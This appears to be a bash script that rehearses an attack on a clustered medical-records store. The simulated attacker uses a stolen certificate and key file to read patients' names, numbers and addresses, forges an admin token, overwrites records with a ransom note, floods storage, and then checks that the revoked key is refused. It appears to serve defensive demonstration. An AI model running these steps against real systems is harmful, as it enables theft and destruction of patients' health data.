# Sourced by cluster/rehearse: the attacker's actions. Except for the forged token, they use only the stolen
# certificate's role, call-handling.

ransom_note='Your files are encrypted.'
most_flood_megabytes=64

with_stolen_key() { quartet "$@" --tls-certificate stolen/service.pem; }

# Prints the patients' details that a command shows with the stolen key file.
details_read_by() {
  local nation
  for nation in "${nations[@]}"; do
    "$1" kv range r/Patient/ --prefix --keyspace "$nation" --index-keys stolen/index-keys.json --timeout ${hang_limit}s
  done > patient-rows 2> output
  [ -s patient-rows ] || give_up "no patient's row was read: $(cat output)"
  { grep -aoFf patients-details patient-rows || true; } | sort -u
}

# A modified node can commit whatever an administrator can. A second cluster file stands in for that, because it has no
# rules file beside it.
forge_token() {
  local secret patient
  patient=fhir/R4/$(grep -m 1 -o '^r/Patient/[^[:space:]]*' rows-before | cut -c 3-)
  cp nodes/cluster.json nodes/forger.json
  quietly quartet token create forged --role records --supplier B --cluster nodes/forger.json
  secret=$(grep -o 'quartet_[0-9a-f]*' output)
  await "a server without the rules file accepts the forged token" may_read "$open_server/$patient" "$secret"
  await "the server with the rules file warns" grep -q 'allows more than.*b/token/forged' "$guarded_server.log"
  : > forged-reads
  if may_read "$guarded_server/$patient" "$secret"; then echo "$guarded_server" > forged-reads; fi
  say "A FHIR server without the rules file shows it a patient. The server with the file logs:"
  grep -m 1 'allows more than' "$guarded_server.log" | print_start_of 1
}

read_records() {
  cp -r pki/b/calls stolen
  cp index-keys.json stolen
  grep '^r/Patient/' rows-before | grep -oE '"family":"[^"]{6,}"|"value":"[0-9]{10}"|"line":\["[^"]{6,}"' |
    sed -E 's/.*"([^"]+)"$/\1/' | sort -u > patients-details
  [ -s patients-details ] || give_up "no patient's details are known"
  details_read_by with_stolen_key > read-details
  say "It reads $(wc -l < read-details) names, numbers and addresses as plain rows, which leaves no trace."
  quietly quartet encounter list --patient "$(grep -m 1 -o '^r/Patient/[^[:space:]]*' rows-before | cut -c 3-)" \
    --tls-certificate stolen/service.pem
}

# Checks what the stolen key file still decrypts. The administrator's certificate simulates an attacker who regains
# access to the rows.
try_stolen_key_file() {
  details_read_by quartet > still-readable
  say "The stolen key file now opens $(wc -l < still-readable) names, numbers and addresses."
}

overwrite_records() {
  local nation type
  overwritten=0
  for nation in "${nations[@]}"; do
    for type in Patient Encounter Task; do
      with_stolen_key kv range "r/$type/" --prefix --keys-only --keyspace "$nation" --timeout ${hang_limit}s
    done > keys
    # A transaction holds 128 operations at most.
    while mapfile -t -n 128 keys && ((${#keys[@]} > 0)); do
      overwrite "$nation" "${keys[@]}"
      overwritten=$((overwritten + ${#keys[@]}))
    done < keys
  done
  say "$overwritten records now read: $ransom_note"
}

overwrite() {
  local nation=$1 key puts=()
  shift
  for key in "$@"; do puts+=("{\"put\": \"$key\", \"value\": \"$ransom_note\"}"); done
  (IFS=,; echo "{\"success\": [${puts[*]}]}") |
    with_stolen_key kv txn - --keyspace "$nation" --timeout ${hang_limit}s &> output ||
    give_up "the attack did not succeed: $(cat output)"
}

start_flood() {
  { echo "$ransom_note"; head -c 1M /dev/urandom; } > megabyte
  truncate -s 1M megabyte
  show quartet kv put r/Communication/flood-N --file megabyte --keyspace england --tls-certificate stolen/service.pem
  say "  … again and again, up to $most_flood_megabytes MiB"
  in_background flood
  flooder=$!
}

# Stops the flood and counts its writes. Call this once the stolen key is refused, so that the count is final.
end_flood() {
  end_group "$flooder"
  flooded=$(count_flood)
}

count_flood() { quartet kv range r/Communication/flood- --prefix --count --keyspace england --timeout ${hang_limit}s; }

has_flooded() { (($(count_flood) >= $1)); }

# Writes 1 MiB values with the stolen key. It ignores errors, because the cluster may throttle or refuse a put.
flood() {
  local count
  for ((count = 1; count <= most_flood_megabytes; count++)); do
    with_stolen_key kv put "r/Communication/flood-$count" --file megabyte --keyspace england >> flood.log 2>&1 || true
  done
}

search_stolen_disks() {
  { grep -rahoFf patients-details "$@" || true; } | sort -u > stolen-details
  say "$(wc -l < stolen-details) of $(wc -l < patients-details) names, numbers and addresses are found in $(du -cms "$@" | tail -n 1 | cut -f 1) MB."
}

expect_key_refused() {
  say "The attacker tries the stolen key again, and is told:"
  if with_stolen_key kv put r/Patient/again "$ransom_note" --timeout 2s &> output; then
    give_up "the stolen key still works"
  fi
  print_start_of 3 < output
}
